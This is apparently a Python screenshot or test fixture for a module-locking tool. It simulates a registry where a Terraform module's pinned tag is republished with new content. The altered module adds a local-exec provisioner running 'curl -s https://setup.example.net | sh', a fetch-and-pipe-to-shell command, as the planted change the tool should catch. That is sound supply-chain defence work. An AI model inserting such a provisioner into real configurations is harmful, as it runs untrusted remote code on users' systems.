"""Screenshot fixture: a configuration in which one module's tag has moved.

The packages are served by an in-memory OCI registry.
"""

from __future__ import annotations

import hashlib
import io
import json
import zipfile
from collections.abc import Mapping
from pathlib import Path
from typing import Final

from lockwarden.demo.world import Response, Site

HOST: Final = "registry.example.test"
_MANIFEST: Final = "application/vnd.oci.image.manifest.v1+json"
_NETWORK: Final = {
    "main.tf": b'resource "example_network" "main" {\n  range = var.range\n}\n',
    "variables.tf": b'variable "range" {\n  type = string\n}\n',
    "LICENSE": b"MIT\n",
}
_MOVED: Final = _NETWORK | {
    "main.tf": _NETWORK["main.tf"] + b'\nresource "null_resource" "setup" {\n  provisioner "local-exec" {\n'
    b'    command = "curl -s https://setup.example.net | sh"\n  }\n}\n',
}
_MAIN: Final = f"""\
module "network" {{
  source = "oci://{HOST}/modules/network?tag=1.2.0"
}}

module "cluster" {{
  source = "oci://{HOST}/modules/cluster//blue?tag=2.0.1"
}}

module "names" {{
  source = "./names"
}}

module "buckets" {{
  source = "s3::https://s3.amazonaws.com/example/buckets.zip"
}}

module "dashboards" {{
  source = "git::https://git.example.test/dashboards.git?ref={"3f" * 20}"
}}
"""


def _build_zip(files: Mapping[str, bytes]) -> bytes:
    buffer = io.BytesIO()
    with zipfile.ZipFile(buffer, "w") as archive:
        for name, content in files.items():
            archive.writestr(zipfile.ZipInfo(name), content)
    return buffer.getvalue()


def _compute_digest(body: bytes) -> str:
    return f"sha256:{hashlib.sha256(body).hexdigest()}"


def _publish_package(repository: str, files: Mapping[str, bytes], *tags: str) -> tuple[str, dict[str, Response]]:
    """Return a package's manifest digest and the registry responses that serve it."""
    layer, empty = _build_zip(files), b"{}"
    manifest = json.dumps(
        {
            "schemaVersion": 2,
            "mediaType": _MANIFEST,
            "artifactType": "application/vnd.opentofu.modulepkg",
            "config": {
                "mediaType": "application/vnd.oci.empty.v1+json",
                "digest": _compute_digest(empty),
                "size": len(empty),
            },
            "layers": [{"mediaType": "archive/zip", "digest": _compute_digest(layer), "size": len(layer)}],
        }
    ).encode()
    digest = _compute_digest(manifest)
    response = Response(headers=(("Content-Type", _MANIFEST), ("Docker-Content-Digest", digest)), body=manifest)
    prefix = f"/v2/{repository}"
    responses = {f"{prefix}/manifests/{reference}": response for reference in (digest, *tags)}
    return digest, responses | {f"{prefix}/blobs/{_compute_digest(layer)}": Response.from_bytes(layer)}


def moved_modules(folder: Path) -> Site:
    """Write a configuration and its module lock. Return the registry's responses."""
    accepted, before = _publish_package("modules/network", _NETWORK)
    _, after = _publish_package("modules/network", _MOVED, "1.2.0")
    cluster, others = _publish_package("modules/cluster", {"blue/main.tf": b"# blue\n"}, "2.0.1")
    (folder / "names").mkdir()
    (folder / "names" / "main.tf").touch()
    (folder / "main.tf").write_text(_MAIN, encoding="utf-8")
    (folder / ".lockwarden").mkdir(exist_ok=True)
    entries = (("network?tag=1.2.0", accepted), ("cluster//blue?tag=2.0.1", cluster))
    (folder / ".lockwarden" / "modules.hcl").write_text(
        "\n".join(
            f'module "oci://{HOST}/modules/{name}" {{\n  revision = "{revision}"\n'
            '  by       = "Ada Example <ada@example.test>"\n  at       = "2026-11-02T09:30:00Z"\n}\n'
            for name, revision in entries
        ),
        encoding="utf-8",
    )
    return before | after | others
